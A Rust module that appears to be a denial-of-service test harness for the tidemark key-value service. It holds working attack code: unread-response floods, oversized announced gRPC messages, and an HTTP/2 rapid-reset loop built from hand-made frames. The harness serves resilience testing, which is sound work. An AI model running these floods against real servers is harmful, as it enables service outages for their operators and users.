//! The attacks: each sends little, and tries to make a node or the proxy use much memory.

use bytes::{BufMut as _, Bytes, BytesMut};
use h2::SendStream;
use h2::client::{Builder, ResponseFuture, SendRequest};
use http::Request;
use prost::Message as _;
use std::io::Result;
use std::net::SocketAddr;
use std::pin::Pin;
use std::sync::Arc;
use std::sync::atomic::{AtomicU64, Ordering};
use std::task::{Context, Poll};
use tidemark_core::wire::GetRequest;
use tokio::io::{AsyncRead, AsyncWrite, AsyncWriteExt as _, ReadBuf, sink};
use tokio::net::TcpStream;

#[derive(Clone, Copy, Debug, PartialEq, Eq, clap::ValueEnum)]
pub(crate) enum Attack {
    /// Ask for a value of 1 MiB 500 times on one connection, and read nothing.
    Unread,
    /// Do the same 2,000 times over eight connections.
    Flood,
    /// Open 70,000 streams as a peer, announce a message of 2 GB on each, and send nothing.
    Announced,
    /// Open calls and cancel them at once, without end.
    Cancelled,
}

/// An attacker's connection, with the streams that it has open.
pub(crate) struct Attacker {
    connection: SendRequest<Bytes>,
    open: Vec<(ResponseFuture, SendStream<Bytes>)>,
}

impl Attack {
    pub(crate) const ALL: [Self; 4] = [Self::Unread, Self::Flood, Self::Announced, Self::Cancelled];

    pub(crate) fn name(self) -> &'static str {
        match self {
            Self::Unread => "500 unread answers of 1 MiB",
            Self::Flood => "2,000 of them, 8 connections",
            Self::Announced => "70,000 announced messages of 2 GB",
            Self::Cancelled => "calls cancelled without end",
        }
    }

    /// Attacks an address until everything is sent or the server closes the connections, and adds the bytes sent to `sent`. Returns the
    /// connections, so that they stay open.
    pub(crate) async fn execute(
        self,
        address: SocketAddr,
        sent: &Arc<AtomicU64>,
    ) -> anyhow::Result<Vec<Attacker>> {
        let (connections, calls) = match self {
            Self::Unread => (1, 500),
            Self::Flood => (8, 250),
            Self::Announced => (7, 10_000),
            Self::Cancelled => return cancel(address, sent).await.map(|()| Vec::new()),
        };
        let mut attackers = Vec::new();
        for _ in 0..connections {
            let mut attacker = Attacker::connect(address, Arc::clone(sent)).await?;
            for _ in 0..calls {
                if attacker.call(self).await.is_err() {
                    // The connection was closed, as it should be.
                    break;
                }
            }
            attackers.push(attacker);
        }
        Ok(attackers)
    }
}

impl Attacker {
    async fn connect(address: SocketAddr, sent: Arc<AtomicU64>) -> anyhow::Result<Self> {
        let stream = TcpStream::connect(address).await?;
        let (connection, driver) = Builder::new()
            .initial_window_size(1)
            .initial_max_send_streams(100)
            .handshake(CountingSocket { stream, sent })
            .await?;
        // If the connection breaks, the calls on it fail.
        tokio::spawn(driver);
        Ok(Self {
            connection,
            open: Vec::new(),
        })
    }

    /// Begins one call of the attack, and keeps its stream open without reading the response.
    async fn call(&mut self, attack: Attack) -> anyhow::Result<()> {
        let (path, body) = match attack {
            Attack::Unread | Attack::Flood | Attack::Cancelled => (GET, get()),
            Attack::Announced => ("/tidemark.v1.Peer/Store", message(2_000_000_000, &[])),
        };
        let request = Request::post(format!("http://n1{path}"))
            .header("content-type", "application/grpc")
            .header("te", "trailers")
            .header("tidemark-from", "n2")
            .body(())?;
        let mut connection = self.connection.clone().ready().await?;
        let (response, mut stream) = connection.send_request(request, false)?;
        stream.send_data(body, attack != Attack::Announced)?;
        self.open.push((response, stream));
        Ok(())
    }
}

/// Asks for the value and cancels at once, again and again, until the server closes the connection. The frames are made by hand,
/// because h2 does not send a request that it knows to be cancelled.
async fn cancel(address: SocketAddr, sent: &AtomicU64) -> anyhow::Result<()> {
    let (mut answers, mut stream) = TcpStream::connect(address).await?.into_split();
    let unread = tokio::spawn(async move { tokio::io::copy(&mut answers, &mut sink()).await });
    let mut frames = BytesMut::from(&b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"[..]);
    frame(&mut frames, SETTINGS, 0, 0, &[]);
    let headers = headers();
    let get = get();
    for call in 0.. {
        // The streams that a client opens have odd numbers.
        let id = 2 * call + 1;
        frame(&mut frames, HEADERS, END_HEADERS, id, &headers);
        frame(&mut frames, DATA, END_STREAM, id, &get);
        frame(&mut frames, RST_STREAM, 0, id, &CANCEL.to_be_bytes());
        if frames.len() > 64 << 10 {
            if unread.is_finished() || stream.write_all(&frames).await.is_err() {
                break;
            }
            sent.fetch_add(frames.len() as u64, Ordering::Relaxed);
            frames.clear();
        }
    }
    Ok(())
}

/// Appends an HTTP/2 frame to `frames` (RFC 9113, §4.1).
fn frame(frames: &mut BytesMut, kind: u8, flags: u8, stream: u32, payload: &[u8]) {
    frames.put_uint(payload.len() as u64, 3);
    frames.put_u8(kind);
    frames.put_u8(flags);
    frames.put_u32(stream);
    frames.put_slice(payload);
}

/// The header fields of a call, each as a literal that is never indexed (RFC 7541, §6.2.3).
fn headers() -> Vec<u8> {
    let fields = [
        (":method", "POST"),
        (":scheme", "http"),
        (":path", GET),
        (":authority", "n1"),
        ("content-type", "application/grpc"),
        ("te", "trailers"),
    ];
    let mut block = Vec::new();
    for (name, value) in fields {
        block.push(NEVER_INDEXED);
        for text in [name, value] {
            block.push(text.len() as u8);
            block.extend(text.as_bytes());
        }
    }
    block
}

/// The gRPC message that asks for the large value.
fn get() -> Bytes {
    let get = GetRequest {
        key: LARGE.to_owned(),
        ..Default::default()
    };
    message(get.encoded_len() as u32, &get.encode_to_vec())
}

/// The beginning of a gRPC message that announces `length` bytes.
fn message(length: u32, bytes: &[u8]) -> Bytes {
    let mut frame = BytesMut::new();
    frame.put_u8(0);
    frame.put_u32(length);
    frame.put_slice(bytes);
    frame.freeze()
}

/// A socket that counts the bytes it sends.
struct CountingSocket {
    stream: TcpStream,
    sent: Arc<AtomicU64>,
}

impl AsyncRead for CountingSocket {
    fn poll_read(
        mut self: Pin<&mut Self>,
        context: &mut Context<'_>,
        buffer: &mut ReadBuf<'_>,
    ) -> Poll<Result<()>> {
        Pin::new(&mut self.stream).poll_read(context, buffer)
    }
}

impl AsyncWrite for CountingSocket {
    fn poll_write(
        mut self: Pin<&mut Self>,
        context: &mut Context<'_>,
        bytes: &[u8],
    ) -> Poll<Result<usize>> {
        let written = Pin::new(&mut self.stream).poll_write(context, bytes);
        if let Poll::Ready(Ok(bytes)) = written {
            self.sent.fetch_add(bytes as u64, Ordering::Relaxed);
        }
        written
    }

    fn poll_flush(mut self: Pin<&mut Self>, context: &mut Context<'_>) -> Poll<Result<()>> {
        Pin::new(&mut self.stream).poll_flush(context)
    }

    fn poll_shutdown(mut self: Pin<&mut Self>, context: &mut Context<'_>) -> Poll<Result<()>> {
        Pin::new(&mut self.stream).poll_shutdown(context)
    }
}

const GET: &str = "/tidemark.v1.Kv/Get";
/// HTTP/2 frame types and flags (RFC 9113, §6).
const DATA: u8 = 0;
const HEADERS: u8 = 1;
const RST_STREAM: u8 = 3;
const SETTINGS: u8 = 4;
const END_STREAM: u8 = 1;
const END_HEADERS: u8 = 4;
/// The error code of a cancelled stream (RFC 9113, §7).
const CANCEL: u32 = 8;
/// Begins a header field with a literal name that is never indexed (RFC 7541, §6.2.3).
const NEVER_INDEXED: u8 = 0x10;
/// The key of the value that attackers ask for.
pub(crate) const LARGE: &str = "large";
